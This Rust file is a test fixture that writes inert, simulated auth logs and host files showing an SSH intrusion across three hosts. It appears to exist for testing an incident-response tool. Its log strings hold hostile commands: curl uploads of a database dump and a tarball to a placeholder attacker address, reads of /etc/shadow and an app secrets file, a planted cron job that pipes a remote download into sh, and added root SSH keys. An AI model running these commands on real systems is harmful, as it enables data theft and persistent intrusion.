//! Writes three weeks of ordinary work and one intrusion onto the disks of three hosts. Every file is inert.
//!
//! A stranger logs in to `web-1` with the key of the deployment, and goes on to `app-1`. There they take the key of the
//! backup, with which they copy the database of `db-1`. Later they return to `app-1`, and leave a job and a key.

use std::io::{self, Write as _};
use std::net::IpAddr;
use std::os::unix::fs::OpenOptionsExt as _;
use std::path::{Path, PathBuf};
use std::time::Duration;

use base64::Engine as _;
use base64::engine::general_purpose::{STANDARD, STANDARD_NO_PAD};
use jiff::Timestamp;
use serde_json::{Value, json};
use sha2::{Digest as _, Sha256};

use crate::AgentProcess;

/// The usual names of the hosts, in the intruder's order.
pub const HOSTS: [&str; 3] = ["web-1", "app-1", "db-1"];
pub const STRANGER: &str = "203.0.113.66";
/// The job that the intruder leaves on the second host.
pub const JOB: &str = "/etc/cron.d/sysstat-sync";
/// Where the deployment comes from.
pub const BUILD_SERVER: &str = "10.20.0.6";
const LAPTOP: &str = "10.20.0.5";

const MINUTE: Duration = Duration::from_secs(60);
const DAY: Duration = Duration::from_secs(86_400);
/// A trace ties files to the commands of their time, so the intruder must come later than the hosts' own files.
const SETTLING: Duration = Duration::from_secs(3);

/// A host's root folder and address.
pub struct Disk {
    pub root: PathBuf,
    pub address: IpAddr,
}

/// A login by SSH.
struct Login<'a> {
    account: &'a str,
    from: &'a str,
    /// What it runs with sudo, one after each `pace`.
    commands: &'a [&'a str],
    pace: Duration,
}

/// Returns the one alert that the intrusion sets off, which is about the host named `last`. It takes a few seconds.
pub async fn act_out(disks: [&Disk; 3], last: &str) -> io::Result<Value> {
    write_habits(disks)?;
    let alert = write_first_visit(disks, last)?;
    come_back(disks[1]).await?;
    Ok(alert)
}

fn login<'a>(account: &'a str, from: &'a str, commands: &'a [&'a str]) -> Login<'a> {
    Login {
        account,
        from,
        commands,
        pace: MINUTE,
    }
}

/// The hosts' accounts and secrets, and three weeks of their logs.
pub fn write_habits([web, app, db]: [&Disk; 3]) -> io::Result<()> {
    let (now, of_app) = (Timestamp::now(), app.address.to_string());
    let reload = ["/usr/bin/systemctl reload shop"];
    for (disk, account) in [(web, "deploy"), (app, "deploy"), (db, "backup")] {
        disk.furnish(account)?;
        for day in (1..=21).rev() {
            disk.log_in(now - day * DAY, &login("admin", LAPTOP, &["/usr/bin/df -h"]))?;
            let routine = match account {
                "deploy" => login(account, BUILD_SERVER, &reload),
                _ => login(account, &of_app, &["/usr/bin/pg_dumpall"]),
            };
            disk.log_in(now - day * DAY + 60 * MINUTE, &routine)?;
        }
    }
    app.append(
        "/root/.ssh/id_ed25519",
        "-----BEGIN OPENSSH PRIVATE KEY-----\n-----END OPENSSH PRIVATE KEY-----",
    )?;
    app.append("/root/.ssh/id_ed25519.pub", &public_key("backup"))?;
    app.append("/etc/shop/app.env", "PAYMENT_TOKEN=made-up")
}

/// The way across all three hosts, six hours ago. Returns the alert of a firewall about the host named `last`.
pub fn write_first_visit([web, app, db]: [&Disk; 3], last: &str) -> io::Result<Value> {
    let (now, [of_web, of_app, of_db]) = (
        Timestamp::now(),
        [web, app, db].map(|disk| disk.address.to_string()),
    );
    let (began, hop) = (now - 360 * MINUTE, 2 * MINUTE + Duration::from_secs(1));
    let (to_app, to_db) = (
        format!("/usr/bin/ssh deploy@{of_app}"),
        format!("/usr/bin/ssh backup@{of_db}"),
    );
    let upload = format!("/usr/bin/curl -T /tmp/.s.gz http://{STRANGER}:8080/up");
    let commands = [
        ["/usr/bin/find / -name id_*", &to_app],
        ["/usr/bin/cat /etc/shop/app.env", &to_db],
        ["/usr/bin/pg_dumpall -f /tmp/.s.gz", &upload],
    ];
    web.log_in(began, &login("deploy", STRANGER, &commands[0]))?;
    app.log_in(began + hop, &login("deploy", &of_web, &commands[1]))?;
    db.log_in(began + 2 * hop, &login("backup", &of_app, &commands[2]))?;
    Ok(alert_of_firewall(
        began + 3 * hop,
        last,
        "Large upload from a database server",
    ))
}

fn alert_of_firewall(time: Timestamp, host: &str, title: &str) -> Value {
    json!({
        "class_uid": 2004, "severity_id": 5, "time": time.as_millisecond(),
        "metadata": {"product": {"name": "Firewall"}},
        "finding_info": {"uid": "upload", "title": title},
        "device": {"hostname": host}, "evidences": [{"dst_endpoint": {"ip": STRANGER}}],
    })
}

/// The intruder logs in to the second host again, and leaves a job and a key. It takes a few seconds.
pub async fn come_back(app: &Disk) -> io::Result<()> {
    let job = format!("curl -so /dev/null http://{STRANGER}:8080/ping");
    plant_job(app, &job, "/usr/bin/tee -a /root/.ssh/authorized_keys").await?;
    app.append("/root/.ssh/authorized_keys", &public_key("ops"))
}

/// An intrusion that a default plan ends completely: one login to the first host, which leaves a job, and logs
/// the start of `program`. Returns its alert.
pub async fn visit_briefly(web: &Disk, program: &str) -> io::Result<Value> {
    let job = format!("curl -s http://{STRANGER}:8080/ping | sh");
    plant_job(web, &job, &format!("/usr/bin/setsid -f {program}")).await?;
    Ok(alert_of_firewall(
        Timestamp::now(),
        HOSTS[0],
        "Calls to an unknown server",
    ))
}

async fn plant_job(disk: &Disk, job: &str, further_command: &str) -> io::Result<()> {
    tokio::time::sleep(SETTLING).await;
    let plant = format!("/usr/bin/tee {JOB}");
    let commands = [plant.as_str(), further_command];
    let pace = Duration::from_millis(1);
    disk.log_in(
        Timestamp::now(),
        &Login {
            account: "deploy",
            from: STRANGER,
            commands: &commands,
            pace,
        },
    )?;
    disk.append(JOB, &format!("*/5 * * * * root {job}"))
}

impl Disk {
    /// The disk of an agent that runs in a root folder of its own.
    pub fn of(agent: &AgentProcess) -> Disk {
        Disk {
            root: agent.disk_outside.clone(),
            address: agent.machine.address(),
        }
    }

    /// Logs a short login without commands.
    pub fn log_in_now(&self, account: &str, from: &str) -> io::Result<()> {
        self.run_now(account, from, &[])
    }

    /// Logs a short login that runs these commands with sudo.
    pub fn run_now(&self, account: &str, from: &str, commands: &[&str]) -> io::Result<()> {
        let pace = Duration::from_millis(1);
        self.log_in(
            Timestamp::now(),
            &Login {
                pace,
                ..login(account, from, commands)
            },
        )
    }

    /// Logs a stranger who reads the password hashes and sends data away.
    pub fn break_in_now(&self, account: &str, from: &str) -> io::Result<()> {
        let upload = format!("/usr/bin/curl -T /tmp/s.tgz http://{from}:8080/up");
        let commands = [
            "/usr/bin/cat /etc/shadow",
            "/usr/bin/tar czf /tmp/s.tgz /srv",
            &upload,
        ];
        let pace = Duration::from_millis(1);
        self.log_in(
            Timestamp::now(),
            &Login {
                pace,
                ..login(account, from, &commands)
            },
        )
    }

    /// Where a file of the host is on this computer.
    pub fn path(&self, path: &str) -> PathBuf {
        self.root.join(Path::new(path.trim_start_matches('/')))
    }

    pub fn append(&self, path: &str, line: &str) -> io::Result<()> {
        let path = self.path(path);
        std::fs::create_dir_all(path.with_file_name(""))?;
        writeln!(
            std::fs::File::options()
                .create(true)
                .append(true)
                .mode(0o600)
                .open(path)?,
            "{line}"
        )
    }

    /// Logs what sshd says when it does not know a key.
    pub fn refuse_login(&self, account: &str, from: &str) -> io::Result<()> {
        let message = format!(
            "sshd[9]: Connection closed by authenticating user {account} {from} port 50022 [preauth]"
        );
        self.log(Timestamp::now(), &message)
    }

    /// Gives the host an admin and the account of a program, each with its key.
    fn furnish(&self, program: &str) -> io::Result<()> {
        self.append("/etc/passwd", "root:x:0:0::/root:/bin/sh")?;
        self.append("/etc/group", "root:x:0:")?;
        // A check of a host without packages is incomplete.
        self.append(
            "/var/lib/dpkg/status",
            "Package: base\nStatus: install ok installed\nVersion: 1",
        )?;
        self.append("/var/lib/dpkg/info/base.list", "/etc/group")?;
        self.append(
            "/var/lib/dpkg/info/base.md5sums",
            "80172d2a8084eecc65e9dbe24d9afe47  etc/group",
        )?;
        for (uid, account) in [(1000, "admin"), (1001, program)] {
            self.append(
                "/etc/passwd",
                &format!("{account}:x:{uid}:{uid}::/home/{account}:/bin/sh"),
            )?;
            self.append(
                &format!("/home/{account}/.ssh/authorized_keys"),
                &public_key(account),
            )?;
        }
        Ok(())
    }

    fn log_in(&self, at: Timestamp, login: &Login<'_>) -> io::Result<()> {
        let Login {
            account,
            from,
            commands,
            pace,
        } = *login;
        let (pid, key) = (
            at.as_second() % 1_000_000 + 2,
            STANDARD_NO_PAD.encode(Sha256::digest(key_blob(account))),
        );
        let accepted =
            format!("Accepted publickey for {account} from {from} port 50022 ssh2: ED25519 SHA256:{key}");
        self.log(at, &format!("sshd[{pid}]: {accepted}"))?;
        self.log(
            at,
            &format!("systemd-logind[1]: New session {pid} of user {account}."),
        )?;
        for (number, command) in (1..).zip(commands) {
            let place = format!("PWD=/home/{account} ; USER=root");
            self.log(
                at + number * pace,
                &format!("sudo:   {account} : {place} ; COMMAND={command}"),
            )?;
        }
        self.log(
            at + 8 * pace,
            &format!("sshd[{pid}]: pam_unix(sshd:session): session closed for user {account}"),
        )
    }

    /// Appends a line to `auth.log`.
    pub fn log(&self, at: Timestamp, message: &str) -> io::Result<()> {
        self.append("/var/log/auth.log", &format!("{at:.3} host {message}"))
    }
}

/// The line of `authorized_keys` for a key that nobody has.
pub fn public_key(name: &str) -> String {
    format!("ssh-ed25519 {} {name}@shop", STANDARD.encode(key_blob(name)))
}

fn key_blob(name: &str) -> Vec<u8> {
    [&b"\0\0\0\x0bssh-ed25519\0\0\0\x20"[..], &Sha256::digest(name)].concat()
}
